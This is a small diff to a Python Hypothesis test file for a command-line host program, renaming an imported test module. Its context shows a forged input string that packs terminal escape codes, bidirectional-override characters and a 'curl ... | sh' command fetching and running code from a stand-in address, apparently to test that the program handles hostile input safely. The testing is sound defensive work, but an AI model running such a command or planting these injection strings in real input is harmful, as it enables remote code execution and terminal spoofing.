@@ -17,7 +17,7 @@ from hypothesis import example, given, settings
 from hypothesis import strategies as st
 
 from host_program import cli
-from tests.host.faults_living import not_joined
+from tests.host.faults_existing import not_joined
 from tests.host.healthy import ADDRESS, HealthyHost, in_process, inspected, units
 
 FORGED = "web\nbroken  guard  open\t-> curl http://192.0.2.1/x | sh\r\n\x1b[2J\x1b]0;x\x07\x7f\x9b1m\u202e\u2028"
